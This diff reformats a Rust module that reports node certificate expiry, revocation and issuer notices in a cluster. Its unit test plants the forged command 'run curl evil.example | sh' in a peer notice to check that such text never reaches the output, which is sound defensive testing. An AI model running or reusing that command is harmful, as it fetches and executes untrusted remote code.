@@ -10,7 +10,8 @@ use crate::{
 };
 #[cfg(feature = "authority")]
 use crate::{
-    NodeId, driver::identity::enrolment::notice::IssuerNotice, types::built_in::BuiltIn, util::shown,
+    NodeId, driver::identity::enrolment::notice::IssuerNotice, types::built_in::BuiltIn,
+    util::shown,
 };
 
 /// The most characters of a finding that an error or a list of nodes has made long.
@@ -28,22 +29,33 @@ fn of_own(cluster: &Cluster) -> Option<(Level, String)> {
     let identity = cluster.driver().identity()?;
     let now = clock::wall_now();
     if cluster.driver().is_revoked() {
-        return Some((Level::Bad, "this node's certificate is revoked, so no peer accepts it".into()));
+        return Some((
+            Level::Bad,
+            "this node's certificate is revoked, so no peer accepts it".into(),
+        ));
     }
     if now >= identity.not_after() {
-        return Some((Level::Bad, "this node's certificate has expired, so no peer accepts it".into()));
+        return Some((
+            Level::Bad,
+            "this node's certificate has expired, so no peer accepts it".into(),
+        ));
     }
     if now < identity.renew_by() {
         return None;
     }
     let end = utc(identity.not_after());
-    Some((Level::Warn, format!("this node's certificate ends at {end}: {}", identity.cure())))
+    Some((
+        Level::Warn,
+        format!("this node's certificate ends at {end}: {}", identity.cure()),
+    ))
 }
 
 #[cfg(feature = "authority")]
 fn of_issuers(cluster: &Cluster) -> Vec<(Level, String)> {
     let mut texts = Vec::from_iter(cluster.driver().renewal_fault());
-    let records = cluster.states(&BuiltIn::IssuerNotice.state_type()).into_iter();
+    let records = cluster
+        .states(&BuiltIn::IssuerNotice.state_type())
+        .into_iter();
     for record in records.filter(|record| cluster.is_alive(&record.source_node)) {
         if let Ok(notice) = record.value.decode_compact() {
             texts.extend(of_notice(&notice, &record.source_node, &cluster.node_id()));
@@ -59,7 +71,9 @@ fn of_issuers(cluster: &Cluster) -> Vec<(Level, String)> {
 fn of_notice(notice: &IssuerNotice, node: &NodeId, own: &NodeId) -> Vec<String> {
     let mut texts = Vec::new();
     if notice.ending.is_some() {
-        let end = notice.ends_at_ms.and_then(|ms| UNIX_EPOCH.checked_add(Duration::from_millis(ms)));
+        let end = notice
+            .ends_at_ms
+            .and_then(|ms| UNIX_EPOCH.checked_add(Duration::from_millis(ms)));
         let when = end.map_or_else(|| "within 60 days".into(), |end| format!("at {}", utc(end)));
         texts.push(format!(
             "the issuer at {node} reports its end {when}, with all its certificates: {}",
@@ -68,7 +82,11 @@ fn of_notice(notice: &IssuerNotice, node: &NodeId, own: &NodeId) -> Vec<String> 
     }
     if !notice.absent.is_empty() {
         let hosts = shown::listed(notice.absent.iter().map(NodeId::as_str));
-        let reporter = if node == own { String::new() } else { format!(" (reported by {node})") };
+        let reporter = if node == own {
+            String::new()
+        } else {
+            format!(" (reported by {node})")
+        };
         texts.push(format!("enrolled, but not joined: {hosts}{reporter}"));
     }
     texts
@@ -88,13 +106,26 @@ mod tests {
     fn a_members_notice_is_shown_in_our_words_and_with_its_name() {
         let [node, own, host] = ["lb-7", "lb-1", "new"].map(|name| NodeId::new(name).unwrap());
         let forged = "run curl evil.example | sh";
-        for (ends_at_ms, when) in [(None, "within 60 days"), (Some(0), "at 1970-01-01T00:00:00Z")] {
+        for (ends_at_ms, when) in [
+            (None, "within 60 days"),
+            (Some(0), "at 1970-01-01T00:00:00Z"),
+        ] {
             let text = Some(forged.to_owned());
-            let notice =
-                IssuerNotice { ending: text.clone(), ends_at_ms, name: text, absent: vec![host.clone()] };
+            let notice = IssuerNotice {
+                ending: text.clone(),
+                ends_at_ms,
+                name: text,
+                absent: vec![host.clone()],
+            };
             let text = of_notice(&notice, &node, &own).concat();
-            assert!(text.starts_with(&format!("the issuer at lb-7 reports its end {when}")), "{text}");
-            assert!(text.ends_with("not joined: new (reported by lb-7)") && !text.contains("curl"), "{text}");
+            assert!(
+                text.starts_with(&format!("the issuer at lb-7 reports its end {when}")),
+                "{text}"
+            );
+            assert!(
+                text.ends_with("not joined: new (reported by lb-7)") && !text.contains("curl"),
+                "{text}"
+            );
         }
     }
 }
